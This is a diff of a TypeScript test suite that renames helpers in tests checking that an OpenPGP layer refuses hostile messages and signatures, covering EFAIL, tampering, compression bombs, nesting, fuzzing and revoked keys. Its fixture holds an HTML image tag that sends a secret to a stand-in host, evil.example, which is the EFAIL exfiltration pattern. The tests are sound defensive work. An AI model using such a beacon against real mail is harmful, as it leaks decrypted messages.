@@ -27,7 +27,7 @@ import {
   knownSigners,
   type OurKey,
   OurSide,
-  trusted,
+  trustedKey,
 } from '#test/support/node/formats/crypto/openpgp/our-side.ts';
 
 const MAIL = Buffer.from('Content-Type: text/html\r\n\r\n<img src="http://evil.example/?secret">\r\n');
@@ -56,12 +56,12 @@ describe('a hostile OpenPGP message', () => {
   after(() => ours.gateway.stop());
 
   /** A message to our key whose encrypted packet contains these bytes. */
-  async function sealed(inside: Uint8Array, kind: 'seipd' | 'unprotected' = 'seipd'): Promise<Buffer> {
+  async function encryptPacket(inside: Uint8Array, kind: 'seipd' | 'unprotected' = 'seipd'): Promise<Buffer> {
     const protectedOne = kind === 'seipd';
-    const made = protectedOne
+    const dataPacket = protectedOne
       ? new SymEncryptedIntegrityProtectedDataPacket()
       : new SymmetricallyEncryptedDataPacket();
-    const data = made as unknown as DataPacket;
+    const data = dataPacket as unknown as DataPacket;
     if (protectedOne) data.version = 1;
     data.packets = { write: () => new Uint8Array(inside) };
     await data.encrypt(enums.symmetric.aes256, KEY.data, config);
@@ -74,7 +74,7 @@ describe('a hostile OpenPGP message', () => {
   const open = (message: Uint8Array, budgetBytes = 1_000_000): Promise<DecryptionResult> =>
     decryptOpenPgp({ ...ours.opening(own, [], { remainingBytes: budgetBytes }), message });
 
-  function refused(opening: DecryptionResult): LayerReport {
+  function assertNotDecrypted(opening: DecryptionResult): LayerReport {
     assert.equal(opening.kind, 'not-opened');
     assert.equal(opening.layers.length, 1);
     assert.ok(!JSON.stringify(opening).includes('secret'));
@@ -82,34 +82,36 @@ describe('a hostile OpenPGP message', () => {
   }
 
   it('without integrity protection is never released (EFAIL)', async () => {
-    const layer = refused(await open(await sealed(literalPacket(MAIL), 'unprotected')));
+    const layer = assertNotDecrypted(await open(await encryptPacket(literalPacket(MAIL), 'unprotected')));
     assert.ok(layer.kind === 'encrypted' && layer.outcome === 'failed' && !layer.authenticated);
   });
 
   it('with one byte changed anywhere in its data is never released', async () => {
-    const good = await sealed(literalPacket(MAIL));
+    const good = await encryptPacket(literalPacket(MAIL));
     assert.equal((await open(good)).kind, 'opened');
     for (const back of [1, 10, 21, 22, 23, 40, 60, 100]) {
       const bad = Buffer.from(good);
       bad[bad.length - back] = (bad[bad.length - back] as number) ^ 1;
-      refused(await open(bad));
+      assertNotDecrypted(await open(bad));
     }
-    refused(await open(good.subarray(0, good.length - 22))); // without its end
+    assertNotDecrypted(await open(good.subarray(0, good.length - 22))); // without its end
   });
 
   it('turned from protected to unprotected by its packet tag is not released', async () => {
-    const good = await sealed(literalPacket(MAIL));
+    const good = await encryptPacket(literalPacket(MAIL));
     const body = good.subarray(sessionKeyPackets.length + 7);
-    refused(await open(Buffer.concat([sessionKeyPackets, packet(TAG.symmetricallyEncrypted, body)])));
+    assertNotDecrypted(
+      await open(Buffer.concat([sessionKeyPackets, packet(TAG.symmetricallyEncrypted, body)])),
+    );
   });
 
   it('with a session key packet that does not decrypt fails like a damaged one', async () => {
-    const good = await sealed(literalPacket(MAIL));
+    const good = await encryptPacket(literalPacket(MAIL));
     const bad = Buffer.from(good);
     bad[100] = (bad[100] as number) ^ 1; // in the RSA block
     const damaged = Buffer.from(good);
     damaged[damaged.length - 5] = (damaged[damaged.length - 5] as number) ^ 1;
-    assert.deepEqual(refused(await open(bad)), refused(await open(damaged)));
+    assert.deepEqual(assertNotDecrypted(await open(bad)), assertNotDecrypted(await open(damaged)));
   });
 
   it('cannot decompress to more than the budget for the whole message', async () => {
@@ -119,7 +121,7 @@ describe('a hostile OpenPGP message', () => {
       deflateRawSync(literalPacket(Buffer.alloc(3_000_000))),
     );
     const budget = { remainingBytes: 4_000_000 };
-    const message = await sealed(bomb);
+    const message = await encryptPacket(bomb);
     const opened = await decryptOpenPgp({ ...ours.opening(own, [], budget), message });
     assert.equal(opened.kind, 'opened');
     assert.ok(budget.remainingBytes < 1_000_000);
@@ -128,25 +130,25 @@ describe('a hostile OpenPGP message', () => {
   });
 
   it('cannot nest compression, encryption, or several contents', async () => {
-    const compressed = (inside: Uint8Array): Buffer =>
+    const buildCompressed = (inside: Uint8Array): Buffer =>
       packet(TAG.compressed, Buffer.from([enums.compression.zip]), deflateRawSync(inside));
     const literal = literalPacket(MAIL);
-    refused(await open(await sealed(compressed(compressed(literal)))));
-    refused(await open(await sealed(compressed(await sealed(literal)))));
-    refused(await open(await sealed(await sealed(literal))));
-    refused(await open(await sealed(Buffer.concat([literal, literal]))));
-    refused(await open(await sealed(Buffer.concat([compressed(literal), literal]))));
-    refused(await open(await sealed(Buffer.alloc(0))));
+    assertNotDecrypted(await open(await encryptPacket(buildCompressed(buildCompressed(literal)))));
+    assertNotDecrypted(await open(await encryptPacket(buildCompressed(await encryptPacket(literal)))));
+    assertNotDecrypted(await open(await encryptPacket(await encryptPacket(literal))));
+    assertNotDecrypted(await open(await encryptPacket(Buffer.concat([literal, literal]))));
+    assertNotDecrypted(await open(await encryptPacket(Buffer.concat([buildCompressed(literal), literal]))));
+    assertNotDecrypted(await open(await encryptPacket(Buffer.alloc(0))));
   });
 
   it('with data after the encrypted packet is not released', async () => {
-    const good = await sealed(literalPacket(MAIL));
-    refused(await open(Buffer.concat([good, literalPacket(Buffer.from('more'))])));
-    refused(await open(Buffer.concat([good, good])));
+    const good = await encryptPacket(literalPacket(MAIL));
+    assertNotDecrypted(await open(Buffer.concat([good, literalPacket(Buffer.from('more'))])));
+    assertNotDecrypted(await open(Buffer.concat([good, good])));
   });
 
   it('of arbitrary bytes neither throws nor decrypts (fuzz)', async () => {
-    const good = await sealed(literalPacket(MAIL));
+    const good = await encryptPacket(literalPacket(MAIL));
     const changes = fc.array(fc.tuple(fc.nat(good.length - 1), fc.nat(255)), { minLength: 1, maxLength: 4 });
     await fc.assert(
       fc.property(changes, async (list) => {
@@ -201,7 +203,7 @@ describe('a hostile OpenPGP signature', () => {
   it('is not verified if there is a second one, whichever is correct', async () => {
     const message = await createMessage({ binary: new Uint8Array(MAIL) });
     const eve = await sign({ message, signingKeys: other, detached: true, format: 'binary' });
-    const keys = [trusted(own.publicKey), trusted(other.toPublic().write())];
+    const keys = [trustedKey(own.publicKey), trustedKey(other.toPublic().write())];
     for (const pair of [
       [await binarySignature(), eve as Uint8Array],
       [eve as Uint8Array, await binarySignature()],
@@ -218,24 +220,32 @@ describe('a hostile OpenPGP signature', () => {
   });
 
   it('by a key that is unknown, untrusted or impersonated is reported as such', async () => {
-    const made = await signature();
-    const unknown = await verifyDetached({ ...request, signature: made, findSigners: knownSigners() });
+    const signaturePacket = await signature();
+    const unknown = await verifyDetached({
+      ...request,
+      signature: signaturePacket,
+      findSigners: knownSigners(),
+    });
     assert.equal(unknown.problem, 'signer-key-unknown');
     const untrusted = { publicKey: own.publicKey, trusted: false };
     const report = await verifyDetached({
       ...request,
-      signature: made,
+      signature: signaturePacket,
       findSigners: knownSigners(untrusted),
     });
     assert.equal(report.problem, 'not-trusted');
     assert.deepEqual(report.signer?.addresses, ['alice@example.org']);
-    const wrongKey = trusted(other.toPublic().write());
-    const wrong = await verifyDetached({ ...request, signature: made, findSigners: knownSigners(wrongKey) });
+    const wrongKey = trustedKey(other.toPublic().write());
+    const wrong = await verifyDetached({
+      ...request,
+      signature: signaturePacket,
+      findSigners: knownSigners(wrongKey),
+    });
     assert.equal(wrong.problem, 'signer-key-unknown');
   });
 
   it('that is empty, not a signature, or a flood of signatures is malformed', async () => {
-    const findSigners = knownSigners(trusted(own.publicKey));
+    const findSigners = knownSigners(trustedKey(own.publicKey));
     const bad = [
       Buffer.alloc(0),
       Buffer.from('no packets'),
@@ -258,15 +268,19 @@ describe('a hostile OpenPGP signature', () => {
     });
     const message = await createMessage({ binary: new Uint8Array(MAIL) });
     const during = new Date(Date.now() - 7000_000);
-    const made = (await sign({
+    const detached = (await sign({
       message,
       signingKeys: privateKey,
       detached: true,
       format: 'binary',
       date: during,
     })) as Uint8Array;
-    const valid = trusted(privateKey.toPublic().write());
-    const expired = await verifyDetached({ ...request, signature: made, findSigners: knownSigners(valid) });
+    const valid = trustedKey(privateKey.toPublic().write());
+    const expired = await verifyDetached({
+      ...request,
+      signature: detached,
+      findSigners: knownSigners(valid),
+    });
     assert.equal(expired.outcome, 'valid'); // Made while the key was valid.
     const { revokeKey } = await import('openpgp');
     const { publicKey } = await revokeKey({
@@ -276,8 +290,8 @@ describe('a hostile OpenPGP signature', () => {
     });
     const revoked = await verifyDetached({
       ...request,
-      signature: made,
-      findSigners: knownSigners(trusted(publicKey.write())),
+      signature: detached,
+      findSigners: knownSigners(trustedKey(publicKey.write())),
     });
     assert.equal(revoked.problem, 'revoked');
   });
